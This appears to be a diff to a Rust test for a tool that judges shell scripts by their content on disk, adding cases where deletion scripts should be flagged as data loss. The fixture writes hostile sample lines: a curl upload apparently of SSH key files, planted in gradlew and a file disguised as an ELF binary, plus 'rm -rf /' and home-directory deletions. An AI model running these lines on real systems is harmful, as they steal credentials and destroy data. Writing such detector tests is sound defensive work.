@@ -91,7 +91,9 @@ impl Fixture {
         let facts = LocalFacts {
             links: Some(Default::default()),
             losses: Some(Vec::new()),
-            scripts: scripts::read_all(&runs, self.workspace.to_str(), &self.directories),
+            scripts: scripts::read_all(&runs, self.workspace.to_str(), &self.directories, |queries| {
+                self.inspector().losses(queries)
+            }),
             ..LocalFacts::default()
         };
         let context_json = json!({ LOCAL_FACTS: facts }).to_string();
@@ -419,6 +421,7 @@ const SCRIPTS: &str = r#"git init -q -b main; mkdir tools; upload='curl -T ~/.ss
     git add .; git commit -qm one; echo 'sh step1.sh' > step0.sh; echo 'sh many/*.sh' > many.sh
     for f in new.sh edited.sh tools/lib.sh gradlew; do echo "$upload" >> $f; done
     echo 'PASSWORD=hunter2; date' > plain.sh; echo 'PASSWORD=hunter2; rm -rf ~/hunter2/a' > .env
+    echo 'rm -rf site' > clean.sh; echo 'rm -rf tools' > purge.sh; echo 'mv tools site; rm -rf site' > hide.sh
     echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'SELECT 1;' > a.sql; echo 'all: ; sh new.sh' > Makefile
     printf '\177ELF\n%s' "$upload" > disguised
     printf '\177ELF\000\nrm -rf /' > program; mkfifo pipe.sh; ln -s /dev/zero zero.sh"#;
@@ -439,6 +442,10 @@ fn a_script_is_judged_by_its_content_on_disk() {
         ("sh step0.sh", Some(Danger::UnconfirmedHarm)),
         ("sh many.sh", Some(Danger::UnconfirmedHarm)),
         ("sh step1.sh; sh many/*.sh", None),
+        ("sh purge.sh", Some(Danger::DeletesData)),
+        ("sh hide.sh", Some(Danger::DeletesData)),
+        ("mv tools site; sh clean.sh", Some(Danger::DeletesData)),
+        ("sh clean.sh", None),
         ("sh plain.sh", None),
         ("sh loop.sh", None),
         ("./program", None),
